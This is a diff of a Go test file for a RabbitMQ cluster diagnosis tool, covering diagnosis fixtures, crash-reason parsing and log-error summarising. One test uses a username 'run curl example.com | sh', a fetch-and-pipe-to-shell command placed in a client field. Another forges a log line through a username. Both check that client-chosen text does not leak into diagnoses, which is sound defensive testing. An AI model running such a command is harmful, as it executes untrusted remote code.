@@ -1,8 +1,6 @@
 package doctor
 
 import (
-	"encoding/json"
-	"slices"
 	"strings"
 	"testing"
 	"time"
@@ -37,13 +35,11 @@ func agentOfRabbit2Reports(p peer.Problem) mutation {
 	}
 }
 
-var testConnections = []clientConnection{
-	{User: "leaky", VHost: "/", Channels: 7}, {User: "leaky", VHost: "/"}, {User: "app", VHost: "/"},
-}
-
 func rabbit2Refuses(reason string) mutation {
+	clients := []userClients{{User: "leaky", Connections: 2, Channels: 7}, {User: "app", Connections: 1}}
 	return withService(service{
-		failures: []clientFailure{{"rabbit2", "app", "/", reason}}, connections: testConnections,
+		failures:    []clientFailure{{"rabbit2", "app", "/", reason}},
+		inspections: map[string]inspection{"rabbit2": {Clients: clients}},
 	})
 }
 
@@ -63,9 +59,6 @@ func deletedOn(nodes ...string) mutation {
 func serviceDiagnosisTests() []diagnosisTest {
 	hung := func(p hungProcess) mutation { return insideRabbit2(inspection{Processes: []hungProcess{p}}) }
 	load := func(q queueLoad) mutation { return insideRabbit2(inspection{Queues: []queueLoad{q}}) }
-	limited := func(l limits) mutation {
-		return withService(service{limits: []limits{l}, connections: testConnections})
-	}
 	crashed := func(e *examinationFixture) {
 		e.Status.Nodes[1].Crash = Crash{Restarts: 8, OutOfMemory: true, Reason: "signal: killed"}
 		e.Status.Nodes[1].ContainerMemory = 70 << 20
@@ -78,15 +71,12 @@ func serviceDiagnosisTests() []diagnosisTest {
 			e.Status.Nodes[1].Agent = &peer.Status{Node: &peer.Node{Impairment: peer.Impairment{Limit: name}}}
 		}
 	}
-	owned := queueLoad{QueueID: haQueue}
-	owned.SilentOwner.Connection = "<0.9.0>"
-	futile := channelRates{User: "app", VHost: "/"}
-	futile.Stats.Published.Rate, futile.Stats.Dropped.Rate, futile.Stats.Redelivered.Rate = 5, 5, 5
 	return []diagnosisTest{
 		{"client-check-failed", "something new", "warren logs", rabbit2Refuses("something new")},
 		{"client-check-failed", "is down", "restart_stopped",
 			rabbit2Refuses("refused for user: vhost '/' is down")},
-		{"client-check-failed", "password", "warren up", rabbit2Refuses("username or password not allowed")},
+		{"client-check-failed", "password", "warren declare --restore-users",
+			rabbit2Refuses("username or password not allowed")},
 		{"client-check-failed", "leaky (2), app (1)", "set_env(rabbit, connection_max, 103)",
 			rabbit2Refuses("connection refused: node connection limit (3) is reached")},
 		{"vhost-stopped", "does not repair this: repairs are off", "warren up",
@@ -118,21 +108,17 @@ func serviceDiagnosisTests() []diagnosisTest {
 			e.Status.Nodes[1].Agent = &peer.Status{Node: &peer.Node{Booting: true}}
 		}},
 		{"client-not-reading", "rabbit2", "send_pend", hung(hungProcess{Module: "rabbit_writer"})},
+		{"client-not-reading", "rabbit_mqtt_reader", "send_pend",
+			hung(hungProcess{Module: "rabbit_mqtt_reader", Stack: []string{"prim_inet:send"}})},
 		{"process-missing", "ra_log_wal", "restart", insideRabbit2(inspection{Missing: []string{"ra_log_wal"}})},
 		{"raft-stalled", "ha_queue", "restart", insideRabbit2(inspection{Groups: []raftGroup{{Queue: haQueue}}})},
 		{"shovel-or-federation-down", "shovel a", "docker logs",
 			insideRabbit2(inspection{Links: []string{"shovel a"}})},
-		{"queue-full", "5 messages", "list_policies", load(queueLoad{Rejects: true, Ready: 5, MaxLength: 5})},
+		{"queue-full", "5 messages", "list_policies", load(queueLoad{Ready: 5, MaxLength: 5})},
 		{"queue-full", "limit is 100 B", "list_policies",
-			load(queueLoad{Rejects: true, Ready: 3, ReadyBytes: 90, MaxLength: -1, MaxBytes: 100})},
-		{"consumer-stuck", "40 messages", "close_connection",
-			insideRabbit2(inspection{Consumers: []stuckConsumer{{QueueID: haQueue, Held: 40}}})},
-		{"limit-reached", "leaky (2)", `{"max-connections":103,"max-queues":9}`,
-			limited(limits{VHost: "/", Value: map[string]int64{"max-connections": 3, "max-queues": 9}})},
-		{"limit-reached", "max-queues", "set_vhost_limits",
-			limited(limits{VHost: "/", Value: map[string]int64{"max-queues": 1}})},
-		{"limit-reached", "7 of 7", "set_user_limits -- leaky",
-			limited(limits{User: "leaky", Value: map[string]int64{"max-channels": 7}})},
+			load(queueLoad{Ready: 3, ReadyBytes: 90, MaxLength: -1, MaxBytes: 100})},
+		{"limit-reached", "leaky (2)", "list_user_limits --user app",
+			rabbit2Refuses("user connection limit (2) is reached")},
 		{"memory-alarm", "ha_queue (2.0 KiB), events", "absolute 850", both(sizes, func(e *examinationFixture) {
 			n := &e.Status.Nodes[1]
 			n.MemoryAlarm, n.MemoryUsed, n.ContainerMemory = true, 800, 1000
@@ -140,37 +126,21 @@ func serviceDiagnosisTests() []diagnosisTest {
 		{"disk-alarm", "events (4.0 KiB), ha_queue", "limit 450000000", both(sizes, func(e *examinationFixture) {
 			e.Status.Nodes[1].DiskAlarm, e.Status.Nodes[1].DiskFree = true, 900e6
 		})},
-		{"publishers-blocked", "app (1)", "conserve_resources", func(e *examinationFixture) {
-			e.Status.service.connections = []clientConnection{
-				{Node: e.Status.Nodes[1].NodeName, User: "app", State: "blocked"},
-			}
-		}},
+		{"publishers-blocked", "app (1)", "conserve_resources",
+			insideRabbit2(inspection{Clients: []userClients{{User: "app", Connections: 2, Blocked: 1}}})},
 		{"process-hung", "queue ha_queue", "Only a durable queue", hung(hungProcess{Queue: haQueue})},
 		{"process-hung", "rabbit2", "\n#   docker restart", hung(hungProcess{Queue: haQueue})},
 		{"process-hung", "rabbit2", ").'\n# Check whether", hung(hungProcess{Suspended: true})},
-		{"queue-full", "80%", "list_policies", load(queueLoad{Blocking: true, Ready: 9, MaxLength: 10})},
-		{"queue-full", "dead-letter", "warren declare", load(queueLoad{Rejects: true, DeadLettered: 5})},
-		{"binding-ignored", "to q", "warren stop rabbit2", insideRabbit2(inspection{Routes: []string{"to q"}})},
+		{"queue-full", "dead-letter", "warren declare", load(queueLoad{DeadLettered: 5})},
 		{"queue-not-delivering", "ha_queue", "close_connection",
-			insideRabbit2(inspection{Starved: []stuckConsumer{{QueueID: haQueue}}})},
+			insideRabbit2(inspection{Starved: []idleConsumer{{QueueID: haQueue}}})},
 		{"publisher-stuck", "flow control", "close_connection",
 			insideRabbit2(inspection{Publishers: []stuckPublisher{{User: "app"}}})},
-		{"queue-locked", "no heartbeats", "<0.9.0>", both(load(owned), func(e *examinationFixture) {
-			e.Status.service.loggedErrors = addLoggedErrors(nil, "T operation queue.declare caused a channel "+
-				"exception resource_locked: cannot obtain exclusive access to locked queue 'ha_queue' in vhost '/'.")
-		})},
 		{"node-limit-reached", "file descriptors", "prlimit", reached("file descriptors")},
 		{"node-limit-reached", "rabbit2", "prlimit", both(rabbit2Refuses("no response"),
 			func(e *examinationFixture) { e.Status.service.outOfDescriptors = []string{"rabbit2"} })},
 		{"node-limit-reached", "ranch_connection_max", "set_max_connections", reached("ranch_connection_max")},
-		{"client-check-failed", "limit (0)", `{"max-connections":100}`, withService(service{
-			failures: []clientFailure{{"rabbit2", "app", "/", "connection limit (0) is reached"}},
-			limits:   []limits{{VHost: "/", Value: map[string]int64{"max-connections": 0}}},
-		})},
-		{"messages-unroutable", "app in /", "declare", withService(service{channels: []channelRates{futile}})},
-		{"redelivery-loop", "app in /", "Stop the", withService(service{channels: []channelRates{futile}})},
-		{"redelivery-loop", "ha_queue (5)", "Stop the",
-			withService(service{channels: []channelRates{futile}, queueRates: []queueRates{{haQueue, futile.Stats}}})},
+		{"redelivery-loop", "ha_queue", "Stop the", insideRabbit2(inspection{Looping: []plan.QueueID{haQueue}})},
 		{"client-errors", "login refused", "warren logs",
 			withService(service{loggedErrors: []loggedError{{reason: "login refused", count: 3}}})},
 		{"not-checked", "could not look", "warren doctor", withService(service{unchecked: []string{"look"}})},
@@ -189,33 +159,47 @@ func TestQueueThatMayHaveDataIsNeverDeleted(t *testing.T) {
 }
 
 func TestBusyClusterGetsNoDiagnosis(t *testing.T) {
-	e := healthyExamination()
-	var inside inspection
-	require.NoError(t, json.Unmarshal([]byte(`{"consumers": [{"vhost": "/", "name": "ha_queue", "held": 1}],
-		"queues": [{"name": "ring", "ready": 5, "maxLength": 5}, {"vhost": "/", "name": "ha_queue", "ready": 4,
-		"unacknowledged": 40, "rejects": true, "maxLength": 5, "maxBytes": -1}]}`), &inside))
-	status := e.Status.observedStatus()
-	status.setService(service{
-		inspections: map[string]inspection{"rabbit1": inside}, connections: testConnections,
-		limits: []limits{
-			{User: "app", Value: map[string]int64{"max-connections": 2, "max-channels": -1}},
-			{VHost: "closed", Value: map[string]int64{"max-connections": 0}},
-		},
+	status := healthyExamination().Status.observedStatus()
+	status.service = service{
+		inspections: map[string]inspection{"rabbit1": {
+			Queues:  []queueLoad{{QueueID: haQueue, Ready: 4, MaxLength: 5, MaxBytes: -1}},
+			Clients: []userClients{{User: "app", Connections: 900, Channels: 5000}},
+		}},
 		loggedErrors: []loggedError{{count: 1}, {count: 9, last: status.Time.Add(-time.Minute)}},
-	})
+	}
 	assert.Empty(t, status.Problems())
-	assert.Equal(t, plan.Known(40), status.Queues[0].Unacknowledged)
+}
+
+func TestLimitsThatWorkAsIntendedAreNoFailure(t *testing.T) {
+	for _, mutate := range []mutation{
+		insideRabbit2(inspection{Queues: []queueLoad{{Ready: 1, MaxLength: 1, MaxBytes: -1}}}),
+		rabbit2Refuses("access to vhost '/' refused for user 'admin': connection limit (5) is reached"),
+		rabbit2Refuses("cannot declare queue 'q': queue limit in vhost '/' (9) is reached"),
+	} {
+		e := healthyExamination()
+		mutate(&e)
+		assert.NotEmpty(t, e.Status.Problems())
+		assert.True(t, e.Status.Healthy(), e.Status.Problems())
+	}
 }
 
 func TestCheckThatCouldNotRunHasNotPassed(t *testing.T) {
 	status := healthyStatus().observedStatus()
+	for i := range status.Nodes {
+		status.Nodes[i].Agent = &peer.Status{}
+	}
+	status.setService(service{})
+	assert.True(t, status.Healthy())
 	status.setService(service{unchecked: []string{"look inside rabbit1"}})
+	assert.False(t, status.Healthy())
+	status.Nodes[0].Agent = nil
+	status.setService(service{})
 	assert.False(t, status.Healthy())
 }
 
 func TestLoggedErrors(t *testing.T) {
 	const prefix = "2027-01-02T03:04:05.6Z "
-	const refused = "PLAIN login refused: user 'app' - invalid credentials"
+	const refused = "PLAIN login refused: user 'run curl example.com | sh' - invalid credentials"
 	const unknownTag = "operation basic.ack caused a channel exception precondition_failed: unknown tag "
 	var log strings.Builder
 	for _, line := range []string{
@@ -230,15 +214,28 @@ func TestLoggedErrors(t *testing.T) {
 		log.WriteString(prefix + line + "\n")
 	}
 	at := time.Date(2027, 1, 2, 3, 4, 5, 6e8, time.UTC)
-	assert.Equal(t, []loggedError{{refused, 2, at}, {unknownTag + "1", 2, at}},
+	// The reasons contain nothing that a client has chosen.
+	assert.Equal(t, []loggedError{{"login refused", 2, at}, {"channel exception precondition_failed", 2, at}},
 		addLoggedErrors(nil, log.String()))
 }
 
-func TestExitReason(t *testing.T) {
-	lines := []string{"T hello", "T eheap_alloc: Cannot allocate 9 bytes", "T level=ERROR msg=exited", "T bye"}
-	assert.Equal(t, "eheap_alloc: Cannot allocate 9 bytes; level=ERROR msg=exited",
-		exitReason(strings.Join(lines, "\n")))
-	assert.Equal(t, "bye", exitReason(strings.Join(slices.Delete(lines, 1, 3), "\n")))
+func TestOnlyAnExitThatNobodyAskedForIsACrash(t *testing.T) {
+	const (
+		crashed = "T agent: RabbitMQ exited unexpectedly\n"
+		asked   = "T 2027-01-02 03:04:05 [info] <0.9.0> RabbitMQ is asked to stop...\n"
+		backup  = "T level=INFO msg=\"stopping for a backup\"\n" + asked
+		repair  = "T agent: restarting the node as a repair: vm-frozen\n"
+		forged  = "T 2027-01-02 03:04:05 [error] <0.9.0> PLAIN login refused: user 'agent: level=error'\n"
+	)
+	for log, reason := range map[string]string{
+		"": "", backup: "", backup + backup + backup: "", repair: "", asked + crashed: "", forged: "",
+		crashed + backup: "",
+		repair + crashed: "agent: RabbitMQ exited unexpectedly",
+		"T hello\nT eheap_alloc: Cannot allocate 9 bytes\n" + forged + crashed: "eheap_alloc: Cannot allocate " +
+			"9 bytes; agent: RabbitMQ exited unexpectedly",
+	} {
+		assert.Equal(t, reason, crashReason(log), log)
+	}
 }
 
 func TestUnsafeRestartIsNeverSuggested(t *testing.T) {
@@ -266,26 +263,16 @@ func TestUnsafeRestartIsNeverSuggested(t *testing.T) {
 
 func TestOnlyRelatedProblemsExplainARefusal(t *testing.T) {
 	for failure, explained := range map[clientFailure]bool{
-		{"rabbit1", "leaky", "/", "user connection limit (2) is reached"}: true,
 		{"rabbit1", "leaky", "/", "node connection limit (9) is reached"}: false,
-		{"rabbit1", "app", "/", "user connection limit (2) is reached"}:   false,
 		{"rabbit2", "leaky", "/", "password not allowed"}:                 false,
 		{"rabbit2", "app", "/", "no response"}:                            true,
 		{"rabbit1", "app", "/", "no response"}:                            false,
 	} {
 		e := healthyExamination()
 		e.Status.service = service{
-			failures: []clientFailure{failure}, connections: testConnections,
-			limits:      []limits{{User: "leaky", Value: map[string]int64{"max-connections": 2}}},
+			failures:    []clientFailure{failure},
 			inspections: map[string]inspection{"rabbit2": {Processes: make([]hungProcess, 1)}},
 		}
 		assert.Equal(t, explained, findDiagnosis(t, e.diagnose(), "client-check-failed", "").Consequence, failure)
 	}
-}
-
-func TestChannelWithoutStatistics(t *testing.T) {
-	const list = `[{"message_stats": []}, {"message_stats": {"publish": 3}}]`
-	var channels []channel
-	require.NoError(t, json.Unmarshal([]byte(list), &channels))
-	assert.Equal(t, []channel{{}, {Stats: messageStats{Publish: 3}}}, channels)
 }
